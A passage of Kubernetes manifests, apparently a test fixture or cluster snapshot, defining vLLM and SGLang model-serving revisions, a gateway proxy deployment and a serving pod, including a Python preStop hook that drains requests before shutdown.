    gangway.dev/settings: '{"spec":{"schedulerName":"volcano","template":{"restartGracePeriodSeconds":0,"progressDeadlineSeconds":1800,"roles":[{"name":"server","entryTemplate":{"spec":{"containers":null}}}]},"recoveryPolicy":"RoleRecreate","gatewayRef":{"name":"llm","sectionName":"http","host":"no-plugin.example.com","models":["base"],"drainSeconds":0,"maxDrainSeconds":0},"revisionHistoryLimit":10}}'
  creationTimestamp: "2027-01-10T03:11:51Z"
  labels:
    modelserving.volcano.sh/name: no-plugin
    modelserving.volcano.sh/revision: 787f5d746d
  name: no-plugin-787f5d746d
  namespace: edits
  ownerReferences:
  - apiVersion: workload.serving.volcano.sh/v1alpha1
    blockOwnerDeletion: true
    controller: true
    kind: ModelServing
    name: no-plugin
    uid: 5ed4d696-fa20-4e8d-b02f-a3043839ff36
  uid: 90d96ea3-34f0-4207-9bd6-5c53d1f559b2
revision: 1
---
apiVersion: apps/v1
data:
  roles:
  - entryTemplate:
      spec:
        containers:
        - args:
          - Org/m
          - --enable-lora
          - --data-parallel-size=2
          - --served-model-name=base
          - --port=8000
          - --enable-prompt-tokens-details
          - --shutdown-timeout=120
          command:
          - vllm
          - serve
          env:
          - name: VLLM_ALLOW_RUNTIME_LORA_UPDATING
            value: "true"
          - name: VLLM_LORA_RESOLVER_CACHE_DIR
            value: /adapters
          - name: VLLM_ENGINE_READY_TIMEOUT_S
            value: "3600"
          image: vllm/vllm-openai:v0.35.0
          name: vllm
          ports:
          - containerPort: 8000
            name: http
          readinessProbe:
            httpGet:
              path: /health
              port: 8000
            timeoutSeconds: 5
          resources:
            limits:
              nvidia.com/gpu: "2"
          startupProbe:
            failureThreshold: 1800
            httpGet:
              path: /health
              port: 8000
            periodSeconds: 1
            timeoutSeconds: 5
          volumeMounts:
          - mountPath: /dev/shm
            name: dshm
        enableServiceLinks: false
        terminationGracePeriodSeconds: 130
        volumes:
        - emptyDir:
            medium: Memory
          name: dshm
    name: server
  schedulerName: volcano
  source:
    plugins:
    - name: vllm
    roles:
    - entryTemplate:
        spec:
          containers:
          - args:
            - Org/m
            - --enable-lora
            - --data-parallel-size=2
            env:
            - name: VLLM_ALLOW_RUNTIME_LORA_UPDATING
              value: "true"
            - name: VLLM_LORA_RESOLVER_CACHE_DIR
              value: /adapters
            image: vllm/vllm-openai:v0.35.0
            name: vllm
            resources:
              limits:
                nvidia.com/gpu: "2"
      name: server
    route:
      models:
      - base
kind: ControllerRevision
metadata:
  annotations:
    gangway.dev/inherited: '{}'
    gangway.dev/role-replicas: '{"server":1}'
    gangway.dev/settings: '{"spec":{"schedulerName":"volcano","template":{"restartGracePeriodSeconds":0,"progressDeadlineSeconds":1800,"roles":[{"name":"server","entryTemplate":{"spec":{"containers":null}}}]},"recoveryPolicy":"RoleRecreate","gatewayRef":{"name":"llm","sectionName":"http","host":"ranks.example.com","models":["base"],"drainSeconds":0,"maxDrainSeconds":0},"revisionHistoryLimit":10}}'
    gangway.dev/source-hash: d899abe49d93613fa6987bdca95a1080
  creationTimestamp: "2027-01-10T03:11:38Z"
  labels:
    modelserving.volcano.sh/name: ranks
    modelserving.volcano.sh/revision: b86cccd86
  name: ranks-b86cccd86
  namespace: edits
  ownerReferences:
  - apiVersion: workload.serving.volcano.sh/v1alpha1
    blockOwnerDeletion: true
    controller: true
    kind: ModelServing
    name: ranks
    uid: 65c2d773-3754-4025-a9c0-94458e536a31
  uid: 3ab61682-aad3-4617-81f7-225723bd3e13
revision: 1
---
apiVersion: apps/v1
data:
  roles:
  - entryTemplate:
      spec:
        containers:
        - args:
          - Org/m
          - --enable-lora
          - --served-model-name=base
          - --port=30000
          - --host=0.0.0.0
          - --enable-cache-report
          - --enable-metrics
          - --disaggregation-mode=prefill
          - --disaggregation-transfer-backend=mooncake_tcp
          command:
          - sglang
          - serve
          env:
          - name: MC_TCP_MAX_QUEUED_TRANSFERS_PER_PEER
            value: "65535"
          - name: SGLANG_MOONCAKE_MAX_TRANSFER_BATCH_INDICES
            value: "64"
          image: lmsysorg/sglang:v1.0.1
          name: sglang
          ports:
          - containerPort: 30000
            name: http
          readinessProbe:
            httpGet:
              path: /health
              port: 30000
            timeoutSeconds: 10
          resources:
            limits:
              nvidia.com/gpu: "1"
          startupProbe:
            failureThreshold: 1800
            httpGet:
              path: /health
              port: 30000
            periodSeconds: 1
            timeoutSeconds: 10
          volumeMounts:
          - mountPath: /dev/shm
            name: dshm
        enableServiceLinks: false
        terminationGracePeriodSeconds: 130
        volumes:
        - emptyDir:
            medium: Memory
          name: dshm
    name: prefill
  - entryTemplate:
      spec:
        containers:
        - args:
          - Org/m
          - --enable-lora
          - --served-model-name=base
          - --port=30000
          - --host=0.0.0.0
          - --enable-cache-report
          - --enable-metrics
          - --disaggregation-mode=decode
          - --disaggregation-transfer-backend=mooncake_tcp
          command:
          - sglang
          - serve
          env:
          - name: MC_TCP_MAX_QUEUED_TRANSFERS_PER_PEER
            value: "65535"
          - name: SGLANG_MOONCAKE_MAX_TRANSFER_BATCH_INDICES
            value: "64"
          image: lmsysorg/sglang:v1.0.1
          name: sglang
          ports:
          - containerPort: 30000
            name: http
          readinessProbe:
            httpGet:
              path: /health
              port: 30000
            timeoutSeconds: 10
          resources:
            limits:
              nvidia.com/gpu: "1"
          startupProbe:
            failureThreshold: 1800
            httpGet:
              path: /health
              port: 30000
            periodSeconds: 1
            timeoutSeconds: 10
          volumeMounts:
          - mountPath: /dev/shm
            name: dshm
        enableServiceLinks: false
        terminationGracePeriodSeconds: 130
        volumes:
        - emptyDir:
            medium: Memory
          name: dshm
    name: decode
  schedulerName: volcano
  source:
    plugins:
    - name: sglang
    roles:
    - entryTemplate:
        spec:
          containers:
          - args:
            - Org/m
            - --enable-lora
            image: lmsysorg/sglang:v1.0.1
            name: sglang
            resources:
              limits:
                nvidia.com/gpu: "1"
      name: prefill
    - entryTemplate:
        spec:
          containers:
          - args:
            - Org/m
            - --enable-lora
            image: lmsysorg/sglang:v1.0.1
            name: sglang
            resources:
              limits:
                nvidia.com/gpu: "1"
      name: decode
    route:
      decodeRole: decode
      models:
      - base
      prefillRole: prefill
      protocol: SGLang
kind: ControllerRevision
metadata:
  annotations:
    gangway.dev/inherited: '{}'
    gangway.dev/role-replicas: '{"decode":1,"prefill":1}'
    gangway.dev/settings: '{"spec":{"schedulerName":"volcano","template":{"restartGracePeriodSeconds":0,"progressDeadlineSeconds":1800,"roles":[{"name":"prefill","entryTemplate":{"spec":{"containers":null}}},{"name":"decode","entryTemplate":{"spec":{"containers":null}}}]},"recoveryPolicy":"RoleRecreate","rolloutStrategy":{"type":"RoleRollingUpdate"},"gatewayRef":{"name":"llm","sectionName":"http","host":"sglang-pair.example.com","models":["base"],"prefillDecode":{"protocol":"SGLang"},"drainSeconds":0,"maxDrainSeconds":0},"revisionHistoryLimit":10}}'
    gangway.dev/source-hash: 0dca5b4f0bd54573d811f644fe67b67b
  creationTimestamp: "2027-01-10T03:11:49Z"
  labels:
    modelserving.volcano.sh/name: sglang-pair
    modelserving.volcano.sh/revision: 5f7f598fb6
  name: sglang-pair-5f7f598fb6
  namespace: edits
  ownerReferences:
  - apiVersion: workload.serving.volcano.sh/v1alpha1
    blockOwnerDeletion: true
    controller: true
    kind: ModelServing
    name: sglang-pair
    uid: 93c49d6d-6976-4568-860f-4bdb2344df95
  uid: e89b21e1-5c36-4efa-b853-e6d5c38e13d1
revision: 1
---
apiVersion: apps/v1
data:
  roles:
  - entryTemplate:
      spec:
        containers:
        - args:
          - Org/m
          - --enable-lora
          - --served-model-name=base
          - --port=8000
          - --enable-prompt-tokens-details
          - --shutdown-timeout=120
          command:
          - vllm
          - serve
          env:
          - name: VLLM_ALLOW_RUNTIME_LORA_UPDATING
            value: "true"
          - name: VLLM_LORA_RESOLVER_CACHE_DIR
            value: /adapters
          - name: USER
            value: vllm
          - name: XDG_CACHE_HOME
            value: /var/cache/vllm
          - name: HOME
            value: /var/cache/vllm
          image: vllm/vllm-openai:v0.35.0
          name: vllm
          ports:
          - containerPort: 8000
            name: http
          readinessProbe:
            httpGet:
              path: /health
              port: 8000
            timeoutSeconds: 5
          resources:
            limits:
              nvidia.com/gpu: "1"
          startupProbe:
            failureThreshold: 1800
            httpGet:
              path: /health
              port: 8000
            periodSeconds: 1
            timeoutSeconds: 5
          volumeMounts:
          - mountPath: /dev/shm
            name: dshm
          - mountPath: /var/cache/vllm
            name: vllm-cache
        enableServiceLinks: false
        securityContext:
          runAsUser: 1000
        terminationGracePeriodSeconds: 130
        volumes:
        - emptyDir:
            medium: Memory
          name: dshm
        - emptyDir: {}
          name: vllm-cache
    name: server
  schedulerName: volcano
  source:
    plugins:
    - name: vllm
    roles:
    - entryTemplate:
        spec:
          containers:
          - args:
            - Org/m
            - --enable-lora
            env:
            - name: VLLM_ALLOW_RUNTIME_LORA_UPDATING
              value: "true"
            - name: VLLM_LORA_RESOLVER_CACHE_DIR
              value: /adapters
            image: vllm/vllm-openai:v0.35.0
            name: vllm
            resources:
              limits:
                nvidia.com/gpu: "1"
          securityContext:
            runAsUser: 1000
      name: server
    route:
      models:
      - base
kind: ControllerRevision
metadata:
  annotations:
    gangway.dev/inherited: '{}'
    gangway.dev/role-replicas: '{"server":1}'
    gangway.dev/settings: '{"spec":{"schedulerName":"volcano","template":{"restartGracePeriodSeconds":0,"progressDeadlineSeconds":1800,"roles":[{"name":"server","entryTemplate":{"spec":{"containers":null}}}]},"recoveryPolicy":"RoleRecreate","gatewayRef":{"name":"llm","sectionName":"http","host":"user.example.com","models":["base"],"drainSeconds":0,"maxDrainSeconds":0},"revisionHistoryLimit":10}}'
    gangway.dev/source-hash: fffb8e2990915c4dd293cf5f95b6ebda
  creationTimestamp: "2027-01-10T03:11:39Z"
  labels:
    modelserving.volcano.sh/name: user
    modelserving.volcano.sh/revision: 6fbfb6f487
  name: user-6fbfb6f487
  namespace: edits
  ownerReferences:
  - apiVersion: workload.serving.volcano.sh/v1alpha1
    blockOwnerDeletion: true
    controller: true
    kind: ModelServing
    name: user
    uid: 3844a0c4-8a01-41aa-b971-8e4d6aea01f7
  uid: 8f223002-e6da-4f7c-b7cb-4f6bc3aec7c2
revision: 1
---
apiVersion: apps/v1
data:
  roles:
  - entryTemplate:
      spec:
        containers:
        - args:
          - Org/m
          - --enable-lora
          - --served-model-name=base
          - --port=8000
          - --enable-prompt-tokens-details
          - --shutdown-timeout=120
          - --kv-transfer-config={"kv_connector":"NixlConnector","kv_role":"kv_producer"}
          command:
          - vllm
          - serve
          env:
          - name: VLLM_NIXL_SIDE_CHANNEL_HOST
            valueFrom:
              fieldRef:
                fieldPath: status.podIP
          - name: VLLM_ALLOW_RUNTIME_LORA_UPDATING
            value: "true"
          - name: VLLM_LORA_RESOLVER_CACHE_DIR
            value: /adapters
          image: vllm/vllm-openai:v0.35.0
          name: vllm
          ports:
          - containerPort: 8000
            name: http
          readinessProbe:
            httpGet:
              path: /health
              port: 8000
            timeoutSeconds: 5
          resources:
            limits:
              nvidia.com/gpu: "1"
          startupProbe:
            failureThreshold: 1800
            httpGet:
              path: /health
              port: 8000
            periodSeconds: 1
            timeoutSeconds: 5
          volumeMounts:
          - mountPath: /dev/shm
            name: dshm
        enableServiceLinks: false
        terminationGracePeriodSeconds: 130
        volumes:
        - emptyDir:
            medium: Memory
          name: dshm
    name: prefill
  - entryTemplate:
      spec:
        containers:
        - args:
          - Org/m
          - --enable-lora
          - --served-model-name=base
          - --port=8000
          - --enable-prompt-tokens-details
          - --shutdown-timeout=120
          - --kv-transfer-config={"kv_connector":"NixlConnector","kv_role":"kv_consumer"}
          command:
          - vllm
          - serve
          env:
          - name: VLLM_NIXL_SIDE_CHANNEL_HOST
            valueFrom:
              fieldRef:
                fieldPath: status.podIP
          - name: VLLM_ALLOW_RUNTIME_LORA_UPDATING
            value: "true"
          - name: VLLM_LORA_RESOLVER_CACHE_DIR
            value: /adapters
          image: vllm/vllm-openai:v0.35.0
          name: vllm
          ports:
          - containerPort: 8000
            name: http
          readinessProbe:
            httpGet:
              path: /health
              port: 8000
            timeoutSeconds: 5
          resources:
            limits:
              nvidia.com/gpu: "1"
          startupProbe:
            failureThreshold: 1800
            httpGet:
              path: /health
              port: 8000
            periodSeconds: 1
            timeoutSeconds: 5
          volumeMounts:
          - mountPath: /dev/shm
            name: dshm
        enableServiceLinks: false
        terminationGracePeriodSeconds: 130
        volumes:
        - emptyDir:
            medium: Memory
          name: dshm
    name: decode
  schedulerName: volcano
  source:
    plugins:
    - name: vllm
    roles:
    - entryTemplate:
        spec:
          containers:
          - args:
            - Org/m
            - --enable-lora
            env:
            - name: VLLM_ALLOW_RUNTIME_LORA_UPDATING
              value: "true"
            - name: VLLM_LORA_RESOLVER_CACHE_DIR
              value: /adapters
            image: vllm/vllm-openai:v0.35.0
            name: vllm
            resources:
              limits:
                nvidia.com/gpu: "1"
      name: prefill
    - entryTemplate:
        spec:
          containers:
          - args:
            - Org/m
            - --enable-lora
            env:
            - name: VLLM_ALLOW_RUNTIME_LORA_UPDATING
              value: "true"
            - name: VLLM_LORA_RESOLVER_CACHE_DIR
              value: /adapters
            image: vllm/vllm-openai:v0.35.0
            name: vllm
            resources:
              limits:
                nvidia.com/gpu: "1"
      name: decode
    route:
      decodeRole: decode
      models:
      - base
      prefillRole: prefill
      protocol: vLLM
kind: ControllerRevision
metadata:
  annotations:
    gangway.dev/inherited: '{}'
    gangway.dev/role-replicas: '{"decode":1,"prefill":1}'
    gangway.dev/settings: '{"spec":{"schedulerName":"volcano","template":{"restartGracePeriodSeconds":0,"progressDeadlineSeconds":1800,"roles":[{"name":"prefill","entryTemplate":{"spec":{"containers":null}}},{"name":"decode","entryTemplate":{"spec":{"containers":null}}}]},"recoveryPolicy":"RoleRecreate","rolloutStrategy":{"type":"RoleRollingUpdate"},"gatewayRef":{"name":"llm","sectionName":"http","host":"vllm-pair.example.com","models":["base"],"prefillDecode":{"protocol":"vLLM"},"drainSeconds":0,"maxDrainSeconds":0},"revisionHistoryLimit":10}}'
    gangway.dev/source-hash: 9ff93baaf6bf900d8e15a53e565b0444
  creationTimestamp: "2027-01-10T03:11:48Z"
  labels:
    modelserving.volcano.sh/name: vllm-pair
    modelserving.volcano.sh/revision: 6d9cc85b54
  name: vllm-pair-6d9cc85b54
  namespace: edits
  ownerReferences:
  - apiVersion: workload.serving.volcano.sh/v1alpha1
    blockOwnerDeletion: true
    controller: true
    kind: ModelServing
    name: vllm-pair
    uid: 60fa1e4e-0922-4789-a07f-7b840dce5cec
  uid: de327108-4d7d-4570-a40e-799c9ccdf25d
revision: 1
---
apiVersion: apps/v1
data:
  roles:
  - entryTemplate:
      spec:
        containers:
        - args:
          - --enable-lora
          - --served-model-name=base
          - --port=8000
          - --enable-prompt-tokens-details
          - --shutdown-timeout=120
          command:
          - vllm
          - serve
          - $(MODEL_PATH)
          env:
          - name: VLLM_ALLOW_RUNTIME_LORA_UPDATING
            value: "true"
          - name: VLLM_LORA_RESOLVER_CACHE_DIR
            value: /adapters
          image: vllm/vllm-openai:v0.35.0
          name: vllm
          ports:
          - containerPort: 8000
            name: http
          readinessProbe:
            httpGet:
              path: /health
              port: 8000
            timeoutSeconds: 5
          resources:
            limits:
              nvidia.com/gpu: "1"
          startupProbe:
            failureThreshold: 1800
            httpGet:
              path: /health
              port: 8000
            periodSeconds: 1
            timeoutSeconds: 5
          volumeMounts:
          - mountPath: /dev/shm
            name: dshm
        enableServiceLinks: false
        terminationGracePeriodSeconds: 130
        volumes:
        - emptyDir:
            medium: Memory
          name: dshm
    name: server
  schedulerName: volcano
  source:
    plugins:
    - name: vllm
    roles:
    - entryTemplate:
        spec:
          containers:
          - args:
            - --enable-lora
            env:
            - name: VLLM_ALLOW_RUNTIME_LORA_UPDATING
              value: "true"
            - name: VLLM_LORA_RESOLVER_CACHE_DIR
              value: /adapters
            image: vllm/vllm-openai:v0.35.0
            name: vllm
            resources:
              limits:
                nvidia.com/gpu: "1"
      name: server
    route:
      models:
      - base
    weightsModel: Org/m
  weights:
    claimName: models
    model: Org/m
    revision: main
kind: ControllerRevision
metadata:
  annotations:
    gangway.dev/inherited: '{}'
    gangway.dev/role-replicas: '{"server":1}'
    gangway.dev/settings: '{"spec":{"schedulerName":"volcano","template":{"restartGracePeriodSeconds":0,"progressDeadlineSeconds":1800,"roles":[{"name":"server","entryTemplate":{"spec":{"containers":null}}}]},"weights":{"model":"Org/m","claimName":"models"},"recoveryPolicy":"RoleRecreate","gatewayRef":{"name":"llm","sectionName":"http","host":"weights.example.com","models":["base"],"drainSeconds":0,"maxDrainSeconds":0},"revisionHistoryLimit":10}}'
    gangway.dev/source-hash: dc339f791c73869fc0ce59901ecf26fc
    gangway.dev/weights-commit: "1111111111111111111111111111111111111111"
    gangway.dev/weights-extended-caches: "true"
    gangway.dev/weights-format: Auto/
    gangway.dev/weights-without-shell: "true"
  creationTimestamp: "2027-01-10T03:11:46Z"
  labels:
    modelserving.volcano.sh/name: weights
    modelserving.volcano.sh/revision: 687f965888
  name: weights-687f965888
  namespace: edits
  ownerReferences:
  - apiVersion: workload.serving.volcano.sh/v1alpha1
    blockOwnerDeletion: true
    controller: true
    kind: ModelServing
    name: weights
    uid: 923ebc7b-8230-4618-894c-5b9dc416c491
  uid: 3cf0f52d-824d-4004-a748-e63f3dfa0207
revision: 1
---
apiVersion: apps/v1
data:
  roles:
  - entryTemplate:
      spec:
        containers:
        - args:
          - Org/m
          - --tensor-parallel-size=2
          - --served-model-name=base
          - --port=8000
          - --nnodes=$(GROUP_SIZE)
          - --node-rank=$(WORKER_INDEX)
          - --master-addr=$(ENTRY_ADDRESS)
          - --distributed-timeout-seconds=1800
          - --enable-prompt-tokens-details
          - --shutdown-timeout=20
          command:
          - vllm
          - serve
          image: vllm/vllm-openai:v0.35.0
          name: vllm
          ports:
          - containerPort: 8000
            name: http
          readinessProbe:
            httpGet:
              path: /health
              port: 8000
            timeoutSeconds: 5
          resources:
            limits:
              nvidia.com/gpu: "1"
          startupProbe:
            failureThreshold: 3600
            httpGet:
              path: /health
              port: 8000
            periodSeconds: 1
            timeoutSeconds: 5
          volumeMounts:
          - mountPath: /dev/shm
            name: dshm
        enableServiceLinks: false
        volumes:
        - emptyDir:
            medium: Memory
          name: dshm
    name: server
    workerReplicas: 1
    workerTemplate:
      spec:
        containers:
        - args:
          - Org/m
          - --tensor-parallel-size=2
          - --served-model-name=base
          - --nnodes=$(GROUP_SIZE)
          - --node-rank=$(WORKER_INDEX)
          - --master-addr=$(ENTRY_ADDRESS)
          - --headless
          - --distributed-timeout-seconds=1800
          command:
          - sh
          - -c
          - until getent hosts "$ENTRY_ADDRESS"; do sleep 2; done; exec "$@"
          - wait-for-entry
          - vllm
          - serve
          image: vllm/vllm-openai:v0.35.0
          name: vllm
          resources:
            limits:
              nvidia.com/gpu: "1"
          volumeMounts:
          - mountPath: /dev/shm
            name: dshm
        enableServiceLinks: false
        volumes:
        - emptyDir:
            medium: Memory
          name: dshm
  schedulerName: volcano
  source:
    plugins:
    - name: vllm
    roles:
    - entryTemplate:
        spec:
          containers:
          - args:
            - Org/m
            - --tensor-parallel-size=2
            image: vllm/vllm-openai:v0.35.0
            name: vllm
            resources:
              limits:
                nvidia.com/gpu: "1"
      name: server
      workerReplicas: 1
    route:
      models:
      - base
kind: ControllerRevision
metadata:
  annotations:
    gangway.dev/inherited: '{}'
    gangway.dev/role-replicas: '{"server":1}'
    gangway.dev/settings: '{"spec":{"schedulerName":"volcano","template":{"restartGracePeriodSeconds":0,"progressDeadlineSeconds":1800,"roles":[{"name":"server","entryTemplate":{"spec":{"containers":null}},"workerReplicas":1}]},"recoveryPolicy":"RoleRecreate","gatewayRef":{"name":"llm","sectionName":"http","host":"workers.example.com","models":["base"],"drainSeconds":0,"maxDrainSeconds":0},"revisionHistoryLimit":10}}'
    gangway.dev/source-hash: 74334ec6b41275a80bf8f8b4b6bf88d8
  creationTimestamp: "2027-01-10T03:11:42Z"
  labels:
    modelserving.volcano.sh/name: workers
    modelserving.volcano.sh/revision: 7896c79699
  name: workers-7896c79699
  namespace: edits
  ownerReferences:
  - apiVersion: workload.serving.volcano.sh/v1alpha1
    blockOwnerDeletion: true
    controller: true
    kind: ModelServing
    name: workers
    uid: 6e531255-d3ac-4988-b4a9-ecb2b50c7847
  uid: ac04d925-f156-4124-9cbf-53fc975bc0df
revision: 1
---
apiVersion: apps/v1
kind: Deployment
metadata:
  annotations:
    gangway.dev/applied: 0d63063b3379088d
    gangway.dev/replicas: "2"
  creationTimestamp: "2027-01-10T03:11:46Z"
  generation: 1
  labels:
    app.kubernetes.io/managed-by: gangway
    gateway.networking.k8s.io/gateway-class-name: gangway
    gateway.networking.k8s.io/gateway-name: llm
  name: llm-gangway
  namespace: edits
  ownerReferences:
  - apiVersion: gateway.networking.k8s.io/v1
    blockOwnerDeletion: true
    controller: true
    kind: Gateway
    name: llm
    uid: 84113f9b-bd36-477f-a2dc-2ef95d793ae7
  uid: dd308bcb-01e4-4595-904a-6fc8a9bdafc2
spec:
  progressDeadlineSeconds: 600
  replicas: 2
  revisionHistoryLimit: 10
  selector:
    matchLabels:
      gateway.networking.k8s.io/gateway-class-name: gangway
      gateway.networking.k8s.io/gateway-name: llm
  strategy:
    rollingUpdate:
      maxSurge: 1
      maxUnavailable: 0
    type: RollingUpdate
  template:
    metadata:
      labels:
        app.kubernetes.io/managed-by: gangway
        gateway.networking.k8s.io/gateway-class-name: gangway
        gateway.networking.k8s.io/gateway-name: llm
    spec:
      automountServiceAccountToken: false
      containers:
      - args:
        - --control-plane=control-plane:18000
        - --node=edits/llm/$(POD_NAME)
        - --tls-dir=/etc/gangway/tls
        - --state-file=/var/lib/gangway/config
        - --drain-timeout=10m0s
        command:
        - /gangway-proxy
        env:
        - name: POD_NAME
          valueFrom:
            fieldRef:
              apiVersion: v1
              fieldPath: metadata.name
        image: gangway
        imagePullPolicy: Always
        lifecycle:
          preStop:
            sleep:
              seconds: 10
        livenessProbe:
          failureThreshold: 6
          httpGet:
            path: /healthz
            port: admin
            scheme: HTTP
          periodSeconds: 10
          successThreshold: 1
          timeoutSeconds: 1
        name: proxy
        ports:
        - containerPort: 18083
          name: admin
          protocol: TCP
        readinessProbe:
          failureThreshold: 3
          httpGet:
            path: /readyz
            port: admin
            scheme: HTTP
          periodSeconds: 5
          successThreshold: 1
          timeoutSeconds: 1
        resources:
          requests:
            cpu: 100m
            memory: 128Mi
        securityContext:
          allowPrivilegeEscalation: false
          capabilities:
            drop:
            - ALL
          readOnlyRootFilesystem: true
        terminationMessagePath: /dev/termination-log
        terminationMessagePolicy: File
        volumeMounts:
        - mountPath: /etc/gangway/tls
          name: tls
          readOnly: true
        - mountPath: /var/lib/gangway
          name: state
      dnsPolicy: ClusterFirst
      restartPolicy: Always
      schedulerName: default-scheduler
      securityContext:
        fsGroup: 65532
        runAsGroup: 65532
        runAsNonRoot: true
        runAsUser: 65532
        seccompProfile:
          type: RuntimeDefault
        sysctls:
        - name: net.ipv4.ip_unprivileged_port_start
          value: "0"
      serviceAccount: llm-gangway
      serviceAccountName: llm-gangway
      terminationGracePeriodSeconds: 620
      topologySpreadConstraints:
      - labelSelector:
          matchLabels:
            gateway.networking.k8s.io/gateway-class-name: gangway
            gateway.networking.k8s.io/gateway-name: llm
        matchLabelKeys:
        - pod-template-hash
        maxSkew: 1
        topologyKey: kubernetes.io/hostname
        whenUnsatisfiable: ScheduleAnyway
      volumes:
      - name: tls
        secret:
          defaultMode: 288
          secretName: llm-gangway
      - emptyDir:
          medium: Memory
        name: state
status: {}
---
apiVersion: apps/v1
kind: Deployment
metadata:
  annotations:
    gangway.dev/pod-defaults: "10"
  creationTimestamp: "2027-01-10T03:11:53Z"
  generation: 1
  labels:
    app.kubernetes.io/managed-by: gangway
    gangway.dev/vllmservice: service
  name: service
  namespace: edits
  ownerReferences:
  - apiVersion: aiinfra.example.com/v1alpha1
    blockOwnerDeletion: true
    controller: true
    kind: VLLMService
    name: service
    uid: c4e64402-d5cf-429a-a8b7-23e1872cbafd
  uid: 655d1422-b817-4600-b054-65d578483ffd
spec:
  progressDeadlineSeconds: 3000
  replicas: 1
  revisionHistoryLimit: 10
  selector:
    matchLabels:
      gangway.dev/vllmservice: service
  strategy:
    rollingUpdate:
      maxSurge: 0
      maxUnavailable: 1
    type: RollingUpdate
  template:
    metadata:
      labels:
        gangway.dev/vllmservice: service
    spec:
      containers:
      - args:
        - Org/m
        - --served-model-name
        - base
        - --port
        - "8000"
        - --enable-prompt-tokens-details
        - --dtype
        - auto
        - --max-model-len
        - "4096"
        - --max-num-seqs
        - "8"
        - --shutdown-timeout
        - "120"
        - --enable-lora
        env:
        - name: VLLM_ALLOW_RUNTIME_LORA_UPDATING
          value: "true"
        - name: VLLM_LORA_RESOLVER_CACHE_DIR
          value: /adapters
        - name: XDG_CACHE_HOME
          value: /var/cache/vllm
        - name: GANGWAY_POD_IP
          valueFrom:
            fieldRef:
              apiVersion: v1
              fieldPath: status.podIP
        image: vllm/vllm-openai:v0.35.0
        imagePullPolicy: IfNotPresent
        lifecycle:
          preStop:
            exec:
              command:
              - python3
              - -c
              - |
                """Gangway: delay SIGTERM until vLLM has no open requests."""

                import http.client
                import os
                import sys
                import time

                OPEN = ("vllm:num_requests_running", "vllm:num_requests_waiting")
                WORK = (
                    "vllm:generation_tokens_total",
                    "vllm:prompt_tokens_total",
                    "vllm:kv_cache_usage_perc",
                    "vllm:gpu_cache_usage_perc",
                )


                def read_metrics(port: int) -> list[str]:
                    server = http.client.HTTPConnection(os.environ["GANGWAY_POD_IP"], port, timeout=5)
                    server.request("GET", "/metrics")
                    return server.getresponse().read().decode().splitlines()


                def drain(port: int, min_seconds: int, max_seconds: int, frozen_seconds: int) -> None:
                    deadline = time.monotonic() + max_seconds
                    time.sleep(min_seconds)
                    last_work, last_progress = None, time.monotonic()
                    while time.monotonic() < min(deadline, last_progress + frozen_seconds):
                        try:
                            lines = read_metrics(port)
                        except ConnectionRefusedError:
                            return  # It still loads, or has ended.
                        except (OSError, http.client.HTTPException):
                            time.sleep(1)  # It may only be busy.
                            continue
                        time.sleep(1)  # This also lets the last tokens reach their clients.
                        if not any(float(line.split()[-1]) for line in lines if line.startswith(OPEN)):
                            return
                        work = [line for line in lines if line.startswith(WORK)]
                        if work != last_work:
                            last_work, last_progress = work, time.monotonic()


                drain(*map(int, sys.argv[1:]))
              - "8000"
              - "5"
              - "600"
              - "60"
        name: vllm
        ports:
        - containerPort: 8000
          name: http
          protocol: TCP
        readinessProbe:
          failureThreshold: 3
          httpGet:
            path: /health
            port: http
            scheme: HTTP
          periodSeconds: 10
          successThreshold: 1
          timeoutSeconds: 5
        resources:
          limits:
            nvidia.com/gpu: "1"
        startupProbe:
          failureThreshold: 1800
          httpGet:
            path: /health
            port: http
            scheme: HTTP
          periodSeconds: 1
          successThreshold: 1
          timeoutSeconds: 5
        terminationMessagePath: /dev/termination-log
        terminationMessagePolicy: FallbackToLogsOnError
        volumeMounts:
        - mountPath: /dev/shm
          name: dshm
        - mountPath: /var/cache/vllm
          name: vllm-cache
      dnsPolicy: ClusterFirst
      enableServiceLinks: false
      restartPolicy: Always
      schedulerName: default-scheduler
      securityContext: {}
      terminationGracePeriodSeconds: 730
      volumes:
      - emptyDir:
          medium: Memory
        name: dshm
      - emptyDir: {}
        name: vllm-cache
status:
  availableReplicas: 1
  conditions:
  - lastTransitionTime: null
    lastUpdateTime: null
    status: "True"
    type: Available
  observedGeneration: 1
  readyReplicas: 1
  replicas: 1
  updatedReplicas: 1
---
apiVersion: v1
kind: Pod
metadata:
  annotations:
    scheduling.k8s.io/group-name: adapters-0
    volcano.sh/task-spec: server
  creationTimestamp: "2027-01-10T03:11:39Z"
  generation: 1
  labels:
    gangway.dev/serving: "true"
    modelserving.volcano.sh/entry: "true"
    modelserving.volcano.sh/group-name: adapters-0
    modelserving.volcano.sh/name: adapters
    modelserving.volcano.sh/revision: bc5c44dc7
    modelserving.volcano.sh/role: server
    modelserving.volcano.sh/role-id: server-0
    modelserving.volcano.sh/role-template-hash: 576cbb664f
  name: adapters-0-server-0-0
  namespace: edits
  ownerReferences:
  - apiVersion: workload.serving.volcano.sh/v1alpha1
    blockOwnerDeletion: true
    controller: true
    kind: ModelServing
    name: adapters
    uid: a4649ea1-7de3-4a88-8bcb-90ed05db9fdf
  uid: dc5a13db-3465-40a6-acc7-e3e67d99f2d8
spec:
  containers:
  - args:
    - Org/m
    - --enable-lora
    - --served-model-name=base
    - --port=8000
    - --enable-prompt-tokens-details
    - --shutdown-timeout=120
    command:
    - vllm
    - serve
    env:
    - name: ENTRY_ADDRESS
      value: adapters-0-server-0-0.edits
    - name: GROUP_SIZE
      value: "1"
    - name: WORKER_INDEX
      value: "0"
    - name: VLLM_ALLOW_RUNTIME_LORA_UPDATING
      value: "true"
    - name: VLLM_LORA_RESOLVER_CACHE_DIR
      value: /adapters
    image: vllm/vllm-openai:v0.35.0
    imagePullPolicy: IfNotPresent
    name: vllm
    ports:
    - containerPort: 8000
      name: http
      protocol: TCP
    readinessProbe:
      failureThreshold: 3
      httpGet:
        path: /health
        port: 8000
        scheme: HTTP
      periodSeconds: 10
      successThreshold: 1
      timeoutSeconds: 5
    resources:
      limits:
        nvidia.com/gpu: "1"
      requests:
        nvidia.com/gpu: "1"
    startupProbe:
      failureThreshold: 1800
      httpGet:
        path: /health
        port: 8000
        scheme: HTTP
      periodSeconds: 1
      successThreshold: 1
      timeoutSeconds: 5
    terminationMessagePath: /dev/termination-log
    terminationMessagePolicy: FallbackToLogsOnError
    volumeMounts:
    - mountPath: /dev/shm
      name: dshm
  dnsPolicy: ClusterFirst
  enableServiceLinks: false
